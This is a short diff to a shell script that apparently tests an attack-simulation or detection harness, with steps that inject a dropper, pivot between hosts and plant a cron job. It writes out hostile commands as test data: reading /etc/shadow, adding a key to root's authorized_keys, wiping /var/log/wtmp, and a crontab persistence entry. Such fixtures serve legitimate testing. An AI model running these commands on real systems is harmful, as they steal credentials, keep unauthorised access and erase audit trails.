@@ -16,10 +16,13 @@ inject "$(dropper_command /tmp/update)"
 
 pivot 'sudo grep -c : /etc/shadow'
 pivot 'echo ssh-ed25519 not-a-key | sudo tee -a /root/.ssh/authorized_keys'
-pivot "$(dropper_command /dev/shm/update); rm /dev/shm/update"
+pivot "$(dropper_command /dev/shm/update)"
 pivot 'sudo tee /var/log/wtmp </dev/null'
 
 job=$(dropper_command /var/tmp/update)
 inject "echo '@yearly $job' | crontab -"
 cron web-1 www-data "$job"
 cron web-1 www-data "$job"
+
+# logind deletes a user's files in /dev/shm shortly after the last logout.
+expect test ! -e "$(host_root db-1)/dev/shm/update"
